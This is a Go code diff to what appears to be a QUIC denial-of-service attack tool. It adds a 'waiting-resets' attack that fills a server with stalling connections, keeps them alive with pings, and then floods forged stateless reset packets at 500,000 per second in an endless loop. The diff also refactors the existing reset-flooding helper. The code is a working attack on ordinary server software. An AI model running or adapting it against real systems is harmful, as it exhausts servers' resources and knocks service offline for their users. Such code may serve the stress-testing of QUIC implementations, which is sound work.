@@ -8,6 +8,7 @@ import (
 	endian "encoding/binary"
 	"log"
 	"net"
+	"slices"
 	"sync"
 	"sync/atomic"
 	"time"
@@ -24,6 +25,7 @@ func init() {
 	attacks = append(attacks,
 		attack{"reset-goroutines", nil, one((*attacker).pileUpResets)},
 		attack{"reset-rounds", nil, one((*attacker).resetInRounds)},
+		attack{"waiting-resets", nil, one((*attacker).resetWaitingConns)},
 		attack{"last-acks", nil, one((*attacker).sendLastAcks)},
 	)
 }
@@ -109,15 +111,21 @@ func (s *stallingConn) sendAcks(packets int) {
 	}
 }
 
-// sendResets sends stateless resets of 21 bytes, 64 in a datagram.
 func (s *stallingConn) sendResets(count int) {
-	const perSecond = 200_000
-	datagram := bytes.Repeat(append([]byte{0x40, 9, 9, 9, 9}, s.token[:]...), 64)
+	s.sendShortPackets(bytes.Repeat(resetWith(s.token), count), 200_000)
+}
+
+func resetWith(token [16]byte) []byte { return append([]byte{0x40, 9, 9, 9, 9}, token[:]...) }
+
+// sendShortPackets sends packets of 21 bytes, 64 in a datagram.
+func (s *stallingConn) sendShortPackets(packets []byte, perSecond time.Duration) {
 	control := endian.NativeEndian.AppendUint64(nil, uint64(unix.CmsgLen(2)))
 	control = endian.NativeEndian.AppendUint32(endian.NativeEndian.AppendUint32(control, unix.SOL_UDP), unix.UDP_SEGMENT)
 	control = append(endian.NativeEndian.AppendUint16(control, 21), make([]byte, 6)...)
-	for sent, began := 0, time.Now(); sent < count; sent += 64 {
-		time.Sleep(time.Until(began.Add(time.Duration(sent) * time.Second / perSecond)))
+	next := time.Now()
+	for datagram := range slices.Chunk(packets, 64*21) {
+		time.Sleep(time.Until(next))
+		next = next.Add(64 * time.Second / perSecond)
 		if _, _, err := s.socket.WriteMsgUDP(datagram, control, s.remote.(*net.UDPAddr)); err != nil {
 			log.Fatal(err)
 		}
@@ -171,6 +179,41 @@ func (a *attacker) sendLastAcks(addr string) {
 		}
 	}
 	select {}
+}
+
+// resetWaitingConns makes all connections that the user may have wait for each other, with full queues. Then it repeats
+// their resets, with enough other packets between them to pass for new ones. It grows with -memory.
+func (a *attacker) resetWaitingConns(addr string) {
+	var conns []*stallingConn
+	for isFull := false; !isFull; {
+		batch := make([]*stallingConn, 32)
+		var dialing sync.WaitGroup
+		for i := range batch {
+			dialing.Go(func() { batch[i] = a.dialStalling(addr) })
+		}
+		dialing.Wait()
+		isFull = slices.Contains(batch, nil)
+		conns = append(conns, slices.DeleteFunc(batch, func(s *stallingConn) bool { return s == nil })...)
+		for _, s := range conns {
+			s.sendFrames(pingFrame) // against the idle timeout
+		}
+	}
+	var packets []byte
+	for _, s := range conns {
+		s.sendFrames(bytes.Repeat(append([]byte{pathChallengeFrame}, make([]byte, 8)...), 100)...)
+		for range 256 {
+			s.sendFrames(pingFrame)
+		}
+		packets = append(packets, resetWith(s.token)...)
+		time.Sleep(time.Millisecond)
+	}
+	for i := range uint64(33_000) {
+		packets = append(packets, resetWith([16]byte(endian.BigEndian.AppendUint64(make([]byte, 8), i)))...)
+	}
+	for {
+		conns[0].sendShortPackets(packets, 500_000)
+		a.applied.Add(1)
+	}
 }
 
 // resetInRounds stalls four connections at once, so that each stall lasts longer, and repeats this.
